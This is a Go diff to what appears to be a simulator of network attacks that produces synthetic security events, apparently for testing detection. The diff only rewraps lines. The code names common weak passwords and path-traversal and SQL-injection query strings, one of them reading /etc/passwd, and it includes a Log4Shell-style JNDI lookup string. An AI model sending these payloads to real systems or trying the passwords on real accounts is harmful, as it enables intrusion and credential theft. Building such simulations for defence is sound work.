@@ -54,7 +54,8 @@ func (o *office) attack(name string, n int) {
 		o.every(slow*2, 8, func(int) { o.login(o.anywhere(), user, "success") })
 	case "weak-password":
 		var e event.Event
-		password.Mark(&e, []byte(user), []byte(pick("123456", "Admin@123", "1qaz2wsx", user, "P@ssw0rd", "88888888", "abcd1234", "woaini1314", "Gdzw@2026", "Summer2026")))
+		password.Mark(&e, []byte(user),
+			[]byte(pick("123456", "Admin@123", "1qaz2wsx", user, "P@ssw0rd", "88888888", "abcd1234", "woaini1314", "Gdzw@2026", "Summer2026")))
 		o.add("ftp", foe, portal, 21, event.Tags, e.Text(event.Tags), event.EventOutcome, "success")
 	case "illegal-outbound":
 		o.flow(me, foe, []int{3389, 5938, 1080, 1194, 445, 5900, 9001, 21116, 7000, 443}[n], 90_000)
@@ -73,7 +74,8 @@ func (o *office) attack(name string, n int) {
 	case "spreading":
 		o.every(slow/4, 100, func(i int) { o.flow(me, desk(20+i), 445, 60) })
 	case "exploit-answered":
-		o.http(foe, "GET", "/get.jsp", pick("?f=../../etc/passwd", "?id=1+UNION+SELECT+2", "?f=../WEB-INF/web.xml", "?s=app/invokefunction", "?id=1+or+1=1"), 200)
+		o.http(foe, "GET",
+			"/get.jsp", pick("?f=../../etc/passwd", "?id=1+UNION+SELECT+2", "?f=../WEB-INF/web.xml", "?s=app/invokefunction", "?id=1+or+1=1"), 200)
 	case "exploit-called-back":
 		o.add("http", foe, me, 80, event.UserAgentOriginal, "${jndi:ldap://"+foe+"/a}")
 		o.wait(1)
